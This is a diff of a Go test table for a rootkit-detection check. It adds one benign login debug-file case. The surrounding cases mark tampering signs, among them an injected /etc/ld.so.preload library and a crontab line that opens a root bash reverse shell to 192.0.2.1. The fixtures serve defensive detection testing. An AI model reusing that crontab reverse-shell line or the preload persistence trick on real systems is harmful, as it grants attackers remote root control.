@@ -44,6 +44,7 @@ func TestRootcheckLists_FindTamperedFiles(t *testing.T) {
 		{"ps", "/dev/pts/%u", false},
 		{"sshd", "/usr/share/man/.cache", true},
 		{"sshd", "/tmp/.X11-unix/X%u", false},
+		{"login", "/usr/lib/debug/.dwz/x86_64-linux-gnu/login.debug", false},
 		{"/etc/ld.so.preload", "/dev/shm/libx.so", true},
 		{"/etc/ld.so.preload", "/usr/lib/libsnoopy.so", false},
 		{"/etc/crontab", "* * * * * root bash -i >& /dev/tcp/192.0.2.1/9 0>&1", true},
